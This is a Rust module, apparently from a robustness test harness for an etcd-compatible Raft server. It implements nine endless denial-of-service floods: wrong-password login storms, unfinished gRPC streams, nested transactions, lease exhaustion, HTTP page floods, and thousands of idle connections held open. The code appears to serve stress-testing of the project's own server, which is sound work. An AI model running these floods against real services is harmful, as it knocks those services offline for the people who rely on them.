//! The attacks that a single client can mount on a member. Errors are ignored and the attack
//! continues.

use std::collections::VecDeque;
use std::time::Duration;

use bytes::Bytes;
use futures_util::future::join_all;
use futures_util::stream;
use littleraft_api::etcdserverpb::{LeaseGrantRequest, LeaseKeepAliveRequest};
use rustix::process::{Resource, getrlimit, setrlimit};
use serde::{Deserialize, Serialize};
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::TcpStream;
use tokio::time::{sleep, timeout};
use tonic::transport::Channel;

use crate::common::hostile::*;

/// The names of all attacks. Each one targets all applicable ports at once.
pub const ATTACKS: [&str; 9] = [
    "passwords",
    "unfinished",
    "nested",
    "walks",
    "leases",
    "pages",
    "silence",
    "closed-watches",
    "small-messages",
];

/// The time after which the attacker cancels a request.
const REQUEST_TIMEOUT: Duration = Duration::from_secs(1);
/// `reader:secret` and `root:wrong`, encoded for HTTP basic authentication.
const READER: &str = "cmVhZGVyOnNlY3JldA==";
const WRONG_CREDENTIALS: &str = "cm9vdDp3cm9uZw==";

/// The addresses of a member's ports, and the tokens of two users.
#[derive(Serialize, Deserialize)]
pub struct Target {
    pub client: String,
    pub peer: String,
    pub metrics: String,
    pub dashboard: String,
    pub guest: String,
    pub reader: String,
}

/// Runs the attack indefinitely. A panic terminates the process, so that the parent process detects
/// the failure.
pub async fn flood(attack: String, target: Target) {
    std::panic::set_hook(Box::new(|panic| {
        eprintln!("{panic}");
        #[allow(clippy::exit, reason = "this binary has no test harness")]
        std::process::exit(1);
    }));
    let mut files = getrlimit(Resource::Nofile);
    files.current = files.maximum;
    setrlimit(Resource::Nofile, files).expect("raising the soft limit should be allowed");
    let Target { guest, reader, .. } = &target;
    let single = |message: Bytes| move || stream::iter([message.clone()]);
    match &attack[..] {
        "passwords" => {
            let wrong = single(framed(&login("root", "wrong")));
            tokio::join!(
                target.flood_grpc(5000, AUTHENTICATE, "", wrong.clone()),
                target.flood_grpc(500, AUTHENTICATE, "", wrong),
                flood_http(&target.dashboard, 20, "/", WRONG_CREDENTIALS),
            );
        }
        "unfinished" => {
            let message = unfinished();
            let parts = || never_ending(message.clone());
            tokio::join!(
                target.flood_grpc(500, AUTHENTICATE, "", parts),
                target.flood_grpc(500, PUT, guest, parts),
            );
        }
        "nested" => {
            let txn = single(framed(&nested(42, 2)));
            tokio::join!(
                target.flood_grpc(20, TXN, guest, txn.clone()),
                target.flood_grpc(20, TXN, reader, txn),
            );
        }
        "walks" => {
            tokio::join!(
                target.flood_grpc(50, TXN, reader, single(framed(&nested(100, 0)))),
                target.flood_grpc(50, TXN, reader, single(framed(&nested(10, 1)))),
            );
        }
        "leases" => {
            let grant = single(framed(&LeaseGrantRequest { id: 0, ttl: 3600 }));
            let path = "/etcdserverpb.Lease/LeaseGrant";
            target.flood_grpc(64, path, guest, grant).await;
        }
        "pages" => {
            tokio::join!(
                flood_http(&target.dashboard, 200, "/frames", READER),
                flood_http(&target.metrics, 200, "/metrics", ""),
                flood_http(&target.client, 200, "/metrics", ""),
            );
        }
        "silence" => {
            let Target { client, metrics, dashboard, peer, .. } = &target;
            join_all([client, metrics, dashboard, peer].map(|port| open_idle_connections(port)))
                .await;
        }
        "closed-watches" => {
            let requests = watch_and_cancel();
            let parts = || stream::iter(requests.clone());
            target.flood_grpc(64, WATCH, reader, parts).await;
        }
        "small-messages" => {
            let renewal = framed(&LeaseKeepAliveRequest { id: 1 });
            let parts = || stream::repeat(renewal.clone());
            target.flood_grpc(4, KEEP_ALIVE, guest, parts).await;
        }
        _ => {}
    }
    panic!("unknown attack: {attack}");
}

impl Target {
    /// Keeps `count` requests in flight on one connection.
    async fn flood_grpc<S>(&self, count: usize, path: &str, token: &str, parts: impl Fn() -> S)
    where
        S: stream::Stream<Item = Bytes> + Send + 'static,
    {
        let endpoint = Channel::from_shared(format!("http://{}", self.client));
        let channel = endpoint.expect("URL should be valid").connect_lazy();
        let attempt = async || {
            let response = call(channel.clone(), path, token, parts()).await;
            match (response, path) {
                // Leave these responses unread.
                (Ok(_response), KEEP_ALIVE) => std::future::pending().await,
                (response, _) => count_messages(response?).await,
            }
        };
        let repeat = async |_| {
            loop {
                drop(timeout(REQUEST_TIMEOUT, attempt()).await);
            }
        };
        join_all((0..count).map(repeat)).await;
    }
}

/// Requests `path` repeatedly on `count` concurrent connections.
async fn flood_http(address: &str, count: usize, path: &str, user: &str) {
    let request = format!("GET {path} HTTP/1.0\r\nAuthorization: Basic {user}\r\n\r\n");
    let attempt = async || {
        let mut stream = TcpStream::connect(address).await?;
        stream.write_all(request.as_bytes()).await?;
        stream.read_to_end(&mut Vec::new()).await
    };
    let repeat = async |_| {
        loop {
            drop(timeout(5 * REQUEST_TIMEOUT, attempt()).await);
        }
    };
    join_all((0..count).map(repeat)).await;
}

/// Opens connections that send only the HTTP/2 preface or nothing, and keeps the most recent ones
/// open.
async fn open_idle_connections(address: &str) {
    const OPEN_MAX: usize = 4000;
    let mut open = VecDeque::new();
    for greeting in [HTTP_2, b""].into_iter().cycle() {
        if let Ok(Ok(mut stream)) = timeout(REQUEST_TIMEOUT, TcpStream::connect(address)).await {
            drop(stream.write_all(greeting).await);
            open.push_back(stream);
        }
        if open.len() > OPEN_MAX {
            open.pop_front();
            // Throttle to avoid running out of ephemeral ports.
            sleep(Duration::from_millis(1)).await;
        }
    }
}
